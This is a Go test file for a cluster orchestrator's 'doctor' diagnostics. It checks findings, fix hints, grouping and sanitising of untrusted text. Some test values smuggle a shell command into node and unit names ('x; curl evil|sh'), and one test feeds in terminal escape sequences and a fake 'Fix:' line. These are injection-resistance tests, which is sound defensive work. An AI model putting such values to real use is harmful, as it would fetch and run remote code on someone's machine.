package doctor

import (
	"fmt"
	"math"
	"net/netip"
	"os"
	"slices"
	"strings"
	"testing"
	"time"

	"cube/api"
	"cube/api/reason"
	"cube/api/wording"
	"cube/internal/model"
)

func now() time.Time { return time.Date(2030, 1, 1, 12, 0, 0, 0, time.UTC) }

func healthyMachine(name string) Machine {
	return Machine{ID: "id-" + name, Name: name, Version: "1.0.0", Gossip: api.MemberAlive, Asked: now(),
		Answered: now().Add(30 * time.Millisecond),
		Facts: &model.MachineFacts{HostFacts: model.HostFacts{
			Clock: now().Add(time.Millisecond), Took: 20 * time.Millisecond, Uptime: time.Hour, BootID: "boot-" + name,
			SyncTime: 2 * time.Millisecond, Files: model.Utilization{Used: 50, Total: 1 << 20},
			Memory:      model.Utilization{Used: 4 * gib, Total: 8 * gib},
			Connections: model.Utilization{Used: 9, Total: 1000},
			Unit: model.SystemdUnit{Name: "cube.service", KillMode: "process", Restart: "on-failure",
				UnitFileState: "enabled"},
		}}}
}

// healthy returns a cluster with the servers s1 to s3, and nodes that are named n1, n2 and so on.
func healthy(nodes int) *Facts {
	f := &Facts{Now: now(), Self: "id-s1", Routed: true,
		Status: &api.ClusterStatus{Voters: 3, Backups: []api.BackupTarget{{To: "/backups"}},
			NodeLossCheck: &api.NodeLossCheck{Tolerated: api.ToleratedYes}}}
	for i := range 3 {
		m := healthyMachine(fmt.Sprint("s", i+1))
		m.Server = api.ServerStatus{Voter: true, Healthy: true, Address: m.Name + ":5556"}
		f.Servers = append(f.Servers, m)
	}
	for i := range nodes {
		m := healthyMachine(fmt.Sprint("n", i+1))
		m.Facts.Engine = &model.EngineFacts{DefaultLogDriver: "json-file"}
		m.Node = &api.Node{Name: m.Name, Status: api.NodeReady, Edge: &api.EdgeInfo{}, Address: "10.0.0.1",
			Attributes: map[string]string{},
			Drivers: map[string]api.DriverInfo{"docker": {Detected: true, Healthy: true,
				Attributes: map[string]string{"api_version": "1.47", "version": "27.5.1", "storage": "overlay2"}}}}
		f.Nodes = append(f.Nodes, m)
	}
	return f
}

// cluster gives a test short names for the parts of a healthy cluster.
type cluster struct {
	*Facts
	s1, s2, s3, n1, n2 *Machine
}

func newCluster() cluster {
	f := healthy(2)
	return cluster{f, &f.Servers[0], &f.Servers[1], &f.Servers[2], &f.Nodes[0], &f.Nodes[1]}
}

func (c cluster) problem(p api.Problem) { c.Status.Problems = append(c.Status.Problems, p) }

func (c cluster) token(kind api.TokenKind, lifetime, left time.Duration) {
	c.Tokens = append(c.Tokens, api.Token{Kind: kind, Name: "deploy", CreatedAt: now().Add(left - lifetime),
		Expires: now().Add(left), Grants: []api.Grant{{Role: api.RoleCI, Namespace: "shop"}}})
}

func (c cluster) pullFailure(permanent bool) {
	c.n1.Facts.Engine.PullFailures = []model.PullFailure{
		{JobImage: model.JobImage{Image: "shop:2", Job: "web"}, Error: "no luck", Permanent: permanent}}
}

func shift(m *Machine, by time.Duration) { m.Facts.Clock = m.Facts.Clock.Add(by) }

// fault is a change to a healthy cluster that must cause exactly one finding.
type fault struct {
	finding string // severity, check and subjects
	detail  string // part of the first subject's detail
	fix     string // part of the fix
	prepare func(c cluster)
}

func faults() []fault {
	return []fault{
		{"warning server s3", "cannot connect", "'cube node recover s3'", func(c cluster) {
			c.s3.Server, c.s3.Facts = api.ServerStatus{Name: "s3", Trouble: "cannot connect"}, nil
			c.s3.Error = "refused"
			c.s2.Facts.Unreachable = []string{c.s3.ID}
			c.problem(wording.ServerDownProblem(c.Status, &c.s3.Server))
		}},
		{"error node n1", "can't reach", "'cube node recover n1'", func(c cluster) {
			c.n1.Node.Status, c.n1.Facts, c.n1.Gossip = api.NodeDown, nil, api.MemberFailed
			c.problem(wording.NodeDownProblem(c.n1.Node, "n1"))
		}},
		{"error node x; curl evil|sh", "can't reach", "'cube node recover NODE'", func(c cluster) {
			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, "x; curl evil|sh"))
		}},
		{"error job web", "crashed", "'cube cluster status'", func(c cluster) {
			c.problem(api.Problem{Object: api.ProblemJob, Name: "web", Severity: api.SeverityError, Reason: "crashed"})
		}},
		{"warning namespace blog", "of 64", "'cube namespace set blog -stored 122MiB'", func(c cluster) {
			c.problem(wording.StoredDataProblem(&api.Namespace{Name: "blog", StoredBytes: 60 << 20}))
		}},
		{"warning route shop.test", "HTTPS works until 2030-01-04", "'cube route'", func(c cluster) {
			p, _ := wording.CertificateProblem("shop.test",
				&api.CertificateStatus{Code: reason.CertificateExpiring.Code(), NotAfter: now().Add(3 * day)}, now())
			c.problem(p)
		}},
		{"warning no-response n1", "timeout", "'journalctl -u cube'", func(c cluster) {
			c.n1.Facts, c.n1.Error = nil, "timeout"
		}},
		{"warning no-response n2", "", "again", func(c cluster) { c.n2.Facts, c.n2.OutOfTime = nil, true }},
		{"warning node n1", "left over", "'cube cluster status'", func(c cluster) {
			c.n1.Node.Attributes["container.trouble"] = "2 containers are left over"
			c.problem(wording.NodeTroubleProblems(c.n1.Node, false)[0])
		}},
		{"warning voters ", "", "'cube server invite'", func(c cluster) {
			c.Servers, c.Status.Voters = c.Servers[:1], 1
		}},
		{"warning voters ", "failure tolerance: 1", "remove -only server", func(c cluster) { c.Status.Voters = 4 }},
		{"warning shared-machine s2 s3", "", "'cube server invite'", func(c cluster) { c.s3.Facts.BootID = "boot-s2" }},
		{"error shared-store s2", "/b: not mounted", "same disk", func(c cluster) {
			c.s1.Server.Leader = true
			c.s1.Facts.Stores = []model.StoreFacts{{To: "/b", Disk: "a"}}
			c.s2.Facts.Stores = []model.StoreFacts{{To: "/b", Error: "not mounted"}}
			c.s3.Facts.Stores = c.s1.Facts.Stores
		}},
		{"error shared-store s2", "another directory than on s1", "same disk", func(c cluster) {
			c.s1.Server.Leader = true
			c.s1.Facts.Stores = []model.StoreFacts{{To: "/b", Disk: "a"}}
			c.s2.Facts.Stores = []model.StoreFacts{{To: "/b", Disk: "b"}}
		}},
		{"error server-network s2", "s3 at s3:5556", "port 5556", func(c cluster) {
			c.s2.Facts.Unreachable = []string{c.s3.ID}
		}},
		{"warning replication s2", "50000", "'journalctl -u cube'", func(c cluster) { c.s2.Server.Behind = 50_000 }},
		{"warning version n2 s3", "0.9.0", "servers first", func(c cluster) {
			c.s3.Version, c.n2.Version = "0.9.0", "0.9.0"
		}},
		{"error version s3", "old FSM", "same Cube build", func(c cluster) { c.s3.Incompatible = "old FSM" }},
		{"error tunnel n2", "n1 can't reach n2 at 10.0.0.1, UDP port 5559", "Allow UDP port 5559", func(c cluster) {
			c.n2.Node.Tunnel.Port = 5559
			c.n2.Node.Network.Address = netip.MustParseAddr("10.82.128.2")
			c.n1.Probes = []netip.Addr{c.n2.Node.Network.Address}
			c.n1.Facts.SilentPeers = c.n1.Probes
		}},
		{"error tunnel n1", "1276 bytes get to n2", "ip link set", func(c cluster) {
			c.n2.Node.Network.Address = netip.MustParseAddr("10.82.128.2")
			c.n1.Facts.SmallPaths = []model.PathMTU{{Peer: c.n2.Node.Network.Address, MTU: 1276}}
		}},
		{"warning encryption n2", "without root", "as root", func(c cluster) {
			c.n2.Node.Address = "10.0.0.2"
			c.n2.Node.Attributes[api.AttributeTunnel] = string(api.TunnelUnprivileged)
		}},
		{"warning gossip n1", "failed", "port 5557", func(c cluster) { c.n1.Gossip = api.MemberFailed }},
		{"warning gossip s2", "unknown", "port 5557", func(c cluster) { c.s2.Gossip = "" }},
		{"warning clock n1", "5m ahead of s", "'timedatectl", func(c cluster) { shift(c.n1, 5*time.Minute) }},
		{"error clock n1", "48h behind", "'timedatectl", func(c cluster) { shift(c.n1, -2*day) }},
		{"error clock s1", "2m ahead", "'timedatectl", func(c cluster) { // only the leader's clock is wrong
			for _, m := range []*Machine{c.s2, c.s3, c.n1, c.n2} {
				shift(m, -2*time.Minute)
			}
		}},
		{"error clock n1", "behind", "'timedatectl", func(c cluster) {
			c.n1.Facts.Clock, c.n1.Facts.Took = time.Unix(-1<<35, 0), math.MinInt64
		}},
		{"error data-dir s2", "read-only", "'dmesg'", func(c cluster) { c.s2.Facts.WriteError = "read-only" }},
		{"error data-dir n1", "/", "data_dir", func(c cluster) { c.n1.Facts.MemoryMount = "/" }},
		{"warning forwarding n1", "chain FORWARD", "firewall-backend",
			func(c cluster) { c.n1.Facts.Engine.DroppingChain = "chain FORWARD" }},
		{"warning fsync s2", "48ms", "SSD", func(c cluster) { c.s2.Facts.SyncTime = 48 * time.Millisecond }},
		{"error fsync s2", "1s", "SSD", func(c cluster) { c.s2.Facts.SyncTime = time.Second }},
		{"error memory n1", "100 MiB of 8 GiB", "'ps ", func(c cluster) { c.n1.Facts.Memory.Used = 8*gib - 100*mib }},
		{"error open-files s1", "8100 of 8192", "'systemctl edit cube.service'", func(c cluster) {
			c.s1.Facts.Files = model.Utilization{Used: 8100, Total: 8192}
		}},
		{"warning file-limit n1", "1024", "'ulimit -n", func(c cluster) {
			c.n1.Facts.Files.Total, c.n1.Facts.Unit = 1024, model.SystemdUnit{}
		}},
		{"warning file-limit s1", "at least 10000", "LimitNOFILE", func(c cluster) {
			c.Nodes, c.s1.Facts.Files.Total = healthy(5000).Nodes, 8192
		}},
		{"warning conntrack n1", "900 of 1000", "'sysctl -w", func(c cluster) { c.n1.Facts.Connections.Used = 900 }},
		{"warning kill-mode n1", "control-group", "'systemctl edit cube.service' and add KillMode=process",
			func(c cluster) { c.n1.Facts.Unit.KillMode = "control-group" }},
		{"warning autostart s1", "Restart=no", "Restart=on-failure", func(c cluster) {
			c.s1.Facts.Unit.Restart = "no"
		}},
		{"warning autostart n1", "disabled", "'systemctl enable UNIT'", func(c cluster) {
			c.n1.Facts.Unit = model.SystemdUnit{Name: "x; curl evil|sh", UnitFileState: "disabled"}
		}},
		{"warning docker-version n1", "19.03.15", "'cube node drain'", func(c cluster) {
			docker := c.n1.Node.Drivers["docker"].Attributes
			docker["api_version"], docker["version"] = "1.40", "19.03.15"
		}},
		{"warning runc-version n1", "1.1.5", "'-ignore runc-version'", func(c cluster) {
			c.n1.Facts.Engine = nil
			c.n1.Node.Drivers["exec"] = api.DriverInfo{Healthy: true, Attributes: map[string]string{"runc": "1.1.5"}}
		}},
		{"warning runc-version n1", "1.3.2+ds1", "'-ignore runc-version'", func(c cluster) {
			c.n1.Facts.Engine.RuncVersion = "1.3.2+ds1"
			c.n2.Facts.Engine.RuncVersion = "1.2.8"
		}},
		{"warning image-tag db:18", "job shop", "-pull", func(c cluster) {
			c.n1.Facts.Engine.MovedTags = []model.JobImage{{Image: "db:18", Job: "shop"}}
		}},
		{"warning image-copies web:1", "aa on n1, but bb on n2", "'cube image push'", func(c cluster) {
			c.n1.Facts.ImageCopies = []model.ImageCopy{{Image: "web:1", ID: "aa", Content: "a"},
				{Image: "same", ID: "c"}}
			c.n2.Facts.ImageCopies = []model.ImageCopy{{Image: "web:1", ID: "bb", Content: "b"},
				{Image: "same", ID: "d"}}
		}},
		{"warning live-restore n2", "", `"live-restore": true`, func(c cluster) {
			c.n2.Facts.Engine.StopsContainers = true
		}},
		{"warning log-driver n1", "fluentd", "collector", func(c cluster) {
			c.n1.Facts.Engine.DefaultLogDriver = "fluentd"
		}},
		{"warning log-shipping n1", "401 Unauthorized", "logs block", func(c cluster) {
			c.n1.Facts.Engine.DefaultLogDriver = "fluentd"
			c.n1.Facts.LogShipping = &model.LogShippingFacts{To: "loki+https://logs", Error: "401 Unauthorized"}
			c.n2.Facts.LogShipping = &model.LogShippingFacts{To: "loki+https://logs"}
		}},
		{"warning log-shipping n2", "gaps: 2, rejected lines: 7", "limits", func(c cluster) {
			c.n1.Facts.LogShipping = &model.LogShippingFacts{Gaps: 1, SinceLoss: 25 * time.Hour}
			c.n2.Facts.LogShipping = &model.LogShippingFacts{Gaps: 2, RejectedLines: 7, SinceLoss: time.Hour}
		}},
		{"warning storage-driver n1", "vfs", "overlay2", func(c cluster) {
			c.n1.Node.Drivers["docker"].Attributes["storage"] = "vfs"
		}},
		{"warning cgroups n1", "memory", "cgroup_enable", func(c cluster) { c.n1.Facts.Engine.NoMemoryLimit = true }},
		{"warning cgroups n1", "CPU", "Delegate=cpu", func(c cluster) { c.n1.Facts.Engine.NoCPUShares = true }},
		{"warning cgroups n2", "not writable", "as root", func(c cluster) {
			c.n2.Node.Drivers["raw_exec"] = api.DriverInfo{Attributes: map[string]string{"cgroup": "none"}}
		}},
		{"error image shop:2", "job web on n1: no luck", "'docker login'", func(c cluster) { c.pullFailure(true) }},
		{"warning image shop:2", "no luck", "'docker pull'", func(c cluster) { c.pullFailure(false) }},
		{"warning node-name n1 n1", "ID id-n1", "-name", func(c cluster) { c.n2.Name = "n1" }},
		{"warning backup ", "", "backup { to =", func(c cluster) { c.Status.Backups = nil }},
		{"error server s1", "disk full", "'cube operator backup now'", func(c cluster) {
			p, _ := wording.BackupProblem("s1", api.BackupTarget{Every: time.Hour, Error: "disk full"}, now(), now())
			c.problem(p)
		}},
		{"warning node-loss n1", "3, such as web[2]", "'cube sim node-down 0123abcd'", func(c cluster) {
			c.Status.NodeLossCheck = &api.NodeLossCheck{Tolerated: api.ToleratedNo,
				Critical: []api.NodeLoss{{ID: "0123abcd4567", Name: "n1", Missing: 3, Instance: "web[2]"}}}
		}},
		{"warning node-loss n1", "1, such as ml[0]", "requirement (device gpu)", func(c cluster) {
			c.Status.NodeLossCheck = &api.NodeLossCheck{Tolerated: api.ToleratedNo, Critical: []api.NodeLoss{
				{Name: "n1", Missing: 1, Instance: "ml[0]", Lacks: api.Filter{Kind: api.FilterDevice, Name: "gpu"}}}}
		}},
		{"warning node-loss n1", "would lose all 2 GiB", "backup {}", func(c cluster) {
			c.Data = []api.VolumeData{{Volume: "data", NodeName: "n1", Job: "db", Size: 2 << 30}}
		}},
		{"warning node-loss n1", "the writes of the last 3h", "more often", func(c cluster) {
			c.Data = []api.VolumeData{{Volume: "data", NodeName: "n1", Job: "db",
				Backups: []api.VolumeBackupStatus{{LastGood: c.Now.Add(-3 * time.Hour)}}}}
		}},
		{"error volume data", "disk full", "'cube volume backup now data'", func(c cluster) {
			p, _ := wording.VolumeBackupProblem(&api.VolumeData{Volume: "data",
				Backups: []api.VolumeBackupStatus{{Every: time.Hour, Error: "disk full"}}}, now())
			c.problem(p)
		}},
		{"warning single-edge n1", "", "cube node edge", func(c cluster) { c.n2.Node.Edge = nil }},
		{"warning token deploy", "2030-01-11", "-role ci -namespace shop'", func(c cluster) {
			c.token(api.TokenService, 90*day, 10*day)
		}},
		{"error token deploy", "2030-01-01 13:00 UTC", "'cube token revoke deploy'", func(c cluster) {
			c.token(api.TokenService, 90*day, time.Hour)
		}},
	}
}

func describe(r *api.DoctorReport) (lines []string) {
	for _, f := range r.Findings {
		line := fmt.Sprint(f.Severity, " ", f.Kind)
		for _, s := range f.Subjects {
			line += " " + s.Name
		}
		lines = append(lines, line)
	}
	return lines
}

func TestFaults(t *testing.T) {
	tested := map[string]bool{}
	for _, fault := range faults() {
		t.Run(fault.finding, func(t *testing.T) {
			c := newCluster()
			fault.prepare(c)
			report := Diagnose(c.Facts, nil)
			if got := describe(report); !slices.Equal(got, []string{fault.finding}) {
				t.Fatalf("got %q", got)
			}
			f := report.Findings[0]
			tested[f.Kind] = true
			if !strings.Contains(f.Subjects[0].Detail, fault.detail) || !strings.Contains(f.Hint, fault.fix) {
				t.Errorf("want the detail %q and the fix %q, got %+v", fault.detail, fault.fix, f)
			}
			if got := describe(Diagnose(c.Facts, []string{f.Kind})); got != nil {
				t.Errorf("after ignoring the check, got %q", got)
			}
		})
	}
	docs, err := os.ReadFile("../../../../website/docs/guides/monitor.md")
	if err != nil {
		t.Fatal(err)
	}
	for _, c := range checks() {
		if !tested[c.name] {
			t.Errorf("no fault triggers the check %s", c.name)
		}
		row := fmt.Sprintf("\n| `%s` |", c.name)
		if c.production {
			row = fmt.Sprintf("\n| `%s` \\* |", c.name)
		}
		if !strings.Contains(string(docs), row) {
			t.Errorf("monitor.md has no row that starts with %q", row)
		}
	}
}

func TestNoFalseAlarms(t *testing.T) {
	for name, prepare := range map[string]func(c cluster){
		"healthy":       func(cluster) {},
		"unknown facts": func(c cluster) { c.n1.Facts, c.s2.Facts = &model.MachineFacts{}, &model.MachineFacts{} },
		"slow request": func(c cluster) {
			shift(c.n1, 8*time.Second)
			c.n1.Answered = now().Add(9 * time.Second)
		},
		"slow response":             func(c cluster) { c.n1.Answered = now().Add(9 * time.Second) },
		"node is behind NAT":        func(c cluster) { c.n1.Gossip, c.n1.Node.SourceAddress = "", "192.0.2.77" },
		"agent has just started":    func(c cluster) { c.n1.Gossip, c.n1.Facts.Uptime = api.MemberLeft, time.Second },
		"leader has just started":   func(c cluster) { c.n1.Gossip, c.s1.Facts.Uptime = "", time.Second },
		"KillMode on a server":      func(c cluster) { c.s1.Facts.Unit.KillMode = "control-group" },
		"journald":                  func(c cluster) { c.n1.Facts.Engine.DefaultLogDriver = "journald" },
		"replaced node":             func(c cluster) { c.n2.Name, c.n2.Facts = "n1", nil },
		"one edge without routes":   func(c cluster) { c.n2.Node.Edge, c.Routed = nil, false },
		"node loss is unknown":      func(c cluster) { c.Status.NodeLossCheck.Tolerated = api.ToleratedUnknown },
		"two of five on a machine":  func(c cluster) { c.Status.Voters, c.s3.Facts.BootID = 5, "boot-s2" },
		"temporary token":           func(c cluster) { c.token(api.TokenService, day, time.Minute) },
		"new token":                 func(c cluster) { c.token(api.TokenService, 15*day, 13*day) },
		"login that has gone stale": func(c cluster) { c.token(api.TokenLogin, 30*day, time.Hour) },
		"node without Docker": func(c cluster) {
			c.n1.Facts.Engine = nil
			c.n1.Node.Drivers = map[string]api.DriverInfo{"docker": {Reason: "missing"}, "raw_exec": {Healthy: true}}
		},
		"-dev on a laptop": func(c cluster) {
			c.Dev, c.Servers, c.Nodes, c.Status = true, c.Servers[:1], c.Nodes[:1], &api.ClusterStatus{Voters: 1}
			c.Status.NodeLossCheck = &api.NodeLossCheck{Tolerated: api.ToleratedNo, Critical: []api.NodeLoss{{}}}
			c.s1.Facts.MemoryMount, c.s1.Facts.Files.Total = "/", 1024
			c.n1.Facts.Engine.StopsContainers = true
		},
	} {
		c := newCluster()
		prepare(c)
		if got := describe(Diagnose(c.Facts, nil)); got != nil {
			t.Errorf("%s: got %q", name, got)
		}
	}
}

func TestGrouping(t *testing.T) {
	f := healthy(5000)
	for i := range f.Nodes {
		n := &f.Nodes[i]
		n.Facts.Engine.StopsContainers = true
		if i < 100 {
			n.Facts.Memory = model.Utilization{Used: 99*gib + uint64(i)*mib, Total: 100 * gib}
		} else if i < 130 {
			f.Status.Problems = append(f.Status.Problems, wording.NodeDownProblem(n.Node, n.Name))
		}
	}
	var got []string
	for _, finding := range Diagnose(f, nil).Findings {
		got = append(got, fmt.Sprintf("%s %d, common fix: %v, own fix: %v", finding.Kind, len(finding.Subjects),
			finding.Hint != "", finding.Subjects[0].Hint != ""))
	}
	want := []string{"node 30, common fix: false, own fix: true", "memory 100, common fix: true, own fix: false",
		"live-restore 5000, common fix: true, own fix: false"}
	if !slices.Equal(got, want) {
		t.Errorf("got %q, want %q", got, want)
	}
}

func TestHostileText(t *testing.T) {
	c := newCluster()
	c.n1.Name = "n1\u202e"
	c.n1.Facts.WriteError = "\x1b[2J\u009b\nFix: " + strings.Repeat("x", 10_000)
	s := Diagnose(c.Facts, nil).Findings[0].Subjects[0]
	if s.Name != "n1?" || !strings.HasPrefix(s.Detail, "?[2J??Fix") || len(s.Detail) > maxText {
		t.Errorf("got %+q", s)
	}
}
